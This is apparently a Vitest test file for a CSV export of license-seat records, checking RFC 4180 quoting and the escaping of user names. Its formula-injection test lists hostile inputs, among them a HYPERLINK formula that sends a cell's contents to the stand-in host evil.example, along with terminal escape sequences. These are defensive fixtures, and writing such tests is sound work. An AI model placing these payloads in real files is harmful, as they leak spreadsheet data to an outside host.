import { expect, it } from 'vitest';
import type { UnchainedRecord } from '../records/mask.ts';
import { recordCsvColumns, recordCsvHeader, recordCsvLine } from './record-csv.ts';

const denied: UnchainedRecord = {
  n: 7,
  at: '2026-12-17T09:00:00.000Z',
  kind: 'denied',
  code: 'NO_SEATS',
  feature: 'compare',
  count: 1,
  user: 'ana',
  host: 'ws7',
};

/** Parses a line by RFC 4180. */
const cellsOf = (line: string): readonly string[] =>
  [...line.matchAll(/(?:"((?:[^"]|"")*)"|([^",\r\n]*))(?:,|\r\n$)/g)].map(([, quoted, bare]) =>
    quoted === undefined ? (bare ?? '') : quoted.replaceAll('""', '"'),
  );
const userIn = (line: string): string | undefined => cellsOf(line)[Object.keys(recordCsvColumns).indexOf('user')];

it('has a cell for each column, and lines that end as RFC 4180 says', () => {
  expect(recordCsvHeader).toMatch(/^n,at,kind,feature,.*[^,]\r\n$/);
  expect(recordCsvLine(denied)).toBe(
    '7,2026-12-17T09:00:00.000Z,denied,compare,,1,ana,ws7,,,,,,,NO_SEATS,,,,,,,,,,,,,,,,,\r\n',
  );
  expect(cellsOf(recordCsvLine(denied))).toHaveLength(cellsOf(recordCsvHeader).length);
});

it.each(['a,b', 'say "ana"', 'Köln'])('round-trips %j', (user) => {
  expect(userIn(recordCsvLine({ ...denied, user }))).toBe(user);
});

it.each(['=1+1', '+1', '-1', '@SUM(A1)', '＝1+1', '=HYPERLINK("http://evil.example/?"&A1,"ana")'])(
  'escapes the name %j so that spreadsheets do not run it as a formula',
  (user) => {
    expect(userIn(recordCsvLine({ ...denied, user }))).toBe(`'${user}`);
  },
);

it('escapes control characters, which a terminal would interpret', () => {
  expect(userIn(recordCsvLine({ ...denied, user: '\t=1\r\n\u001b[2J\u202e' }))).toBe(
    '\\u0009=1\\u000d\\u000a\\u001b[2J\\u202e',
  );
});

it('uses one column for the end reason of grants and of queue entries', () => {
  const record: UnchainedRecord = {
    n: 8,
    at: '',
    kind: 'unqueued',
    place: 'q1',
    feature: 'a',
    count: 1,
    why: 'cancelled',
  };
  expect(cellsOf(recordCsvLine(record))[Object.keys(recordCsvColumns).indexOf('reason')]).toBe('cancelled');
});

it('names the suite or tokens that the seats are from', () => {
  const takes = { feature: 'units', version: '1.0', count: 4 };
  const seats = { grant: 'g1', feature: 'mesh', version: '3.0', count: 1, user: 'ana', host: 'h', inUse: 4, seats: 10 };
  expect(recordCsvLine({ n: 8, at: '', kind: 'granted', ...seats, takes })).toMatch(/,units,4,,,,,,,,\r\n$/);
});
